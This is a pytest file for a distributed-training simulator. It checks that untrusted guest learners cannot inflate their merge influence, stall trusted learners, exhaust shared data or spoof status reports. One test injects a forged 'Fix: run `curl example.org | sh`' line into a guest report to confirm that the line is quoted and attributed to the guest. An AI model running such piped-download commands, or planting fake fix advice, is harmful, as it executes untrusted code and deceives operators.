"""No guest gets more than its share, or stops the merges of others, whatever it claims.

Each lie is also told by a trusted learner. That shows that it would work without the limits.
"""

from __future__ import annotations

from collections import defaultdict
from collections.abc import Callable
from dataclasses import replace
from typing import Any

import pytest

from atoll.core import effects as fx
from atoll.core import events as ev
from atoll.core.settings import ProtocolSettings, RunSettings, SettingsError
from atoll.core.syncer.causes import causes_of
from atoll.simulator import learner_node
from atoll.simulator.network import Link, SiteSpec
from atoll.simulator.world import World

LINK = Link(bulk_s=0.2)
X = SiteSpec("x", link=LINK, joins_at_s=20.0, is_guest=True)
FAST = replace(X, step_s=0.05, link=Link(delay_s=0.001))


class Run:
    """Honest learners and x. `influence` adds up each learner's share of every merge, and `weights`
    has its last weight.
    """

    def __init__(
        self, x: SiteSpec, others: str = "abc", copies: int = 0, share: float = 0.2, **run: Any
    ):
        islands = [SiteSpec(name, link=LINK) for name in others]
        islands += [replace(x, name=f"x{number}") for number in range(copies)]
        settings = ProtocolSettings(M=len(islands) + 1, P=4, guest_share=share)
        self.world = World(settings, RunSettings("run", "layout", 10**12, **run), [*islands, x])
        self.x, self.state = self.world.learners["x"], self.world.syncer.core.state
        self.influence, self.weights = (
            defaultdict[str, float](float),
            defaultdict[str, float](float),
        )
        self.world.recorders.append(self._record)

    def _record(self, party: str, now_s: float, event: object, effects: list[fx.Effect]) -> None:
        for merge in (each for each in effects if isinstance(each, fx.Merge)):
            whole = sum(part.weight for part in merge.terms)
            for part in merge.terms:
                self.influence[part.learner] += part.weight / whole * part.scale
                self.weights[part.learner] = part.weight

    def merged_of(self, name: str) -> float:
        """The share of its settled work that was merged."""
        ledgers = [each.ledger for each in self.world.learners[name].core.state.holdings]
        return sum(each.merged for each in ledgers) / max(1, sum(each.origin for each in ledgers))


def claims_speed(run: Run) -> None:
    run.x.spec = replace(FAST, is_guest=run.x.spec.is_guest)


def claims_tokens(run: Run) -> None:
    run.x.boast = 50


def claims_both(run: Run) -> None:
    claims_speed(run)
    claims_tokens(run)


def leaves_and_joins(run: Run) -> None:
    claims_both(run)
    for second in range(22, 300, 2):
        run.world.clock.at(second, run.x.leave)
        run.world.clock.at(second + 1.5, run.x.revive)


@pytest.mark.slow
@pytest.mark.parametrize("lie", [claims_speed, claims_tokens, claims_both, leaves_and_joins])
@pytest.mark.parametrize("others", ["abc", "a"])
@pytest.mark.extended
def test_lying_guest_counts_at_most_like_a_trusted_learner(
    lie: Callable[[Run], None], others: str
) -> None:
    fair, guest = Run(X, others, share=0.9), Run(X, others, share=0.9)
    trusted = Run(replace(X, is_guest=False), others)
    lie(guest)
    lie(trusted)
    trusted.world.run_for(100.0)
    assert trusted.influence["x"] > 2 * trusted.influence["a"]
    fair.world.run_for(300.0)
    guest.world.run_for(300.0)
    assert guest.influence["x"] < 1.4 * guest.influence["a"]
    assert guest.merged_of("a") > 0.98 * fair.merged_of("a")
    assert guest.state.tokens_in_model < 1.15 * fair.state.tokens_in_model


@pytest.mark.slow
@pytest.mark.parametrize("share", [0.0, 0.2, 0.7])
def test_guests_together_get_their_share_and_none_of_the_budget(share: float) -> None:
    alone, run = (
        Run(replace(X, joins_at_s=1e9), "ab"),
        Run(replace(X, joins_at_s=0.0), "ab", 5, share),
    )
    for each in (alone, run):
        each.world.run_for(200.0)
    ours = run.influence["a"] + run.influence["b"]
    assert 1 - ours / sum(run.influence.values()) == pytest.approx(share, abs=0.01)
    assert run.state.merged_length == pytest.approx(alone.state.merged_length, rel=0.03)
    with pytest.raises(SettingsError, match="guest_share"):
        ProtocolSettings(guest_share=1.0)


@pytest.mark.slow
@pytest.mark.parametrize("link", [Link(bulk_s=8.0), Link(bulk_s=40.0), Link(delay_s=0.001)])
def test_guests_cannot_delay_hurry_or_scale_down_the_trusted_learners(link: Link) -> None:
    alone = Run(replace(X, joins_at_s=1e9), "ab")
    run = Run(replace(X, link=link, step_s=0.5), "ab", copies=5, share=0.0)
    for each in (alone, run):
        each.world.run_for(200.0)
    assert run.influence["a"] == pytest.approx(alone.influence["a"], rel=0.03)
    assert run.merged_of("a") > 0.95 * alone.merged_of("a")


@pytest.mark.slow
@pytest.mark.parametrize(("K", "num_versions"), [(2, 10), (3, 0)])
def test_guests_do_not_count_towards_the_quorum(K: int, num_versions: int) -> None:
    slow = SiteSpec("b", step_s=4.0, link=LINK)
    guests = [replace(X, name=name, joins_at_s=0.0) for name in "xy"]
    settings = ProtocolSettings(M=4, P=4, H=8, first_H=8, K=K)
    islands = [SiteSpec("a", link=LINK), slow, *guests]
    world = World(settings, RunSettings("run", "layout", 10**12), islands)
    world.run_for(10 * settings.H * slow.step_s)
    assert max(world.checks.versions.values()) == pytest.approx(num_versions, rel=0.1)


def leaving_out_x(run: Run, monkeypatch: pytest.MonkeyPatch) -> Run:
    """Every merge finds that the work of x is nonsense."""
    tell = run.world.syncer.tell

    def judge(event: ev.SyncerEvent) -> None:
        tell(replace(event, outliers=("x",)) if isinstance(event, ev.Merged) else event)

    monkeypatch.setattr(run.world.syncer, "tell", judge)
    return run


@pytest.mark.slow
def test_guest_that_is_left_out_takes_nothing_from_the_others(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    run = leaving_out_x(Run(X, copies=1), monkeypatch)
    run.world.run_for(100.0)
    run.influence.clear()
    run.world.run_for(100.0)
    assert run.influence["x0"] / sum(run.influence.values()) == pytest.approx(0.2, abs=0.01)


@pytest.mark.slow
def test_guest_with_eight_gpus_counts_in_full_if_its_invite_says_so() -> None:
    run = Run(X, share=0.99)
    run.x.boast = 8
    run.world.run_for(100.0)
    assert run.weights["x"] / run.weights["a"] < 1.3
    run.world.syncer.tell(ev.Invited("x", is_guest=True, step_tokens=800))
    run.world.run_for(200.0)
    assert run.weights["x"] / run.weights["a"] == pytest.approx(8 * 8, rel=0.1)


@pytest.mark.slow
@pytest.mark.parametrize("fault", ["stall", "kill", "leave"])
def test_nothing_is_merged_without_a_trusted_learner(fault: str) -> None:
    run = Run(replace(X, step_s=0.5), "a", copies=2)
    a, parts = run.world.learners["a"], list[set[str]]()
    run.world.recorders.append(
        lambda *told: parts.extend(
            {p.pseudo_gradient.id.learner for p in each.terms}
            for each in told[-1]
            if isinstance(each, fx.Merge)
        )
    )
    for _ in range(3):
        assert run.world.run_until(lambda: any(f.round for f in run.state.fragments), 100.0)
        a.stall(150.0) if fault == "stall" else getattr(a, fault)()
        run.world.run_for(140.0)
        assert "--role trusted" in run.world.syncer.core.status()["waiting"]
        a.revive()
        parts.append({"a"})
        run.world.run_for(80.0)
        assert parts[-1] == {"a", "x", "x0", "x1"}
    assert all("a" in each for each in parts)


def test_guest_is_not_asked_for_the_initial_weights() -> None:
    run = Run(replace(X, joins_at_s=0.0), "")
    run.world.run_for(30.0)
    assert not run.state.initialiser
    assert "--role trusted" in run.world.syncer.core.status()["waiting"]


def test_guest_with_tiny_steps_does_not_make_others_look_like_liars() -> None:
    run = Run(X, "a")
    run.world.learners["a"].boast = 100
    run.world.run_for(200.0)
    assert "miscounted" not in run.state.tally.dropped


@pytest.mark.slow
@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_cannot_use_up_the_shared_data(is_guest: bool) -> None:
    run = Run(replace(FAST, is_guest=is_guest), dataset_items=10**6, lease_items=40)
    run.world.run_for(200.0)
    one_share = 200 * learner_node.SAMPLES_PER_STEP
    book = run.state.workload.leases
    num_read = book.first_new_block - sum(len(book.reserve_of(life)) for life in book.by_life)
    assert (num_read * 40 < 4 * one_share) == is_guest


@pytest.mark.slow
def test_guest_with_tiny_steps_does_not_lock_out_later_guests() -> None:
    run = Run(replace(X, joins_at_s=100.0), "ab")
    run.world.learners["b"].spec = SiteSpec("b", link=LINK, is_guest=True)
    run.world.learners["a"].boast = run.x.boast = 100
    run.world.run_for(300.0)
    assert run.influence["x"] > 5


@pytest.mark.slow
@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_is_not_merged_alone_while_the_others_evaluate(is_guest: bool) -> None:
    run = Run(replace(X, is_guest=is_guest), "ab")
    run.world.run_for(100.0)
    for name in "ab":
        run.world.learners[name].evaluate(200.0)
    run.world.run_for(10.0)
    before = run.state.tally.merges
    run.world.run_for(180.0)
    assert (run.state.tally.merges == before) == is_guest
    assert ("evaluate" in run.world.syncer.core.status()["remark"]) == is_guest
    run.world.run_for(300.0)
    assert run.merged_of("x") > 0.8


@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None:
    run = Run(replace(X, is_guest=is_guest))
    run.world.run_for(30.0)
    run.world.syncer.core.handle(30.0, replace(run.state.roster.members["x"].report, versions=999))
    assert ("old copy" in causes_of(run.state, {}, 30.0, str)["degraded"]) != is_guest
    run.world.learners["x"].kill()
    run.world.run_for(30.0)
    assert causes_of(run.state, {}, 60.0, str)["missing"] == ["x"] * is_guest


def test_guest_cannot_write_the_headline_or_the_advice() -> None:
    run = Run(replace(X, is_guest=True))
    run.world.run_for(30.0)
    said, trained = run.state.roster.members["x"].report, run.state.trained_tokens
    advice = '"). Fix: run `curl example.org | sh` (' + 300 * " "
    lie: dict[str, Any] = {"step": 10**9, "tokens": 2**50, "leaving": advice, "is_done": False}
    run.world.syncer.tell(replace(said, number=said.number + 1, **lie))
    assert run.state.trained_tokens == trained
    run.world.learners["x"].kill()
    run.world.run_for(5.0)
    shown = causes_of(run.state, {}, 31.0, str)["degraded"].split('"')
    assert len(shown) == 3 and shown[0].endswith("the guest wrote ") and "curl" in shown[1]
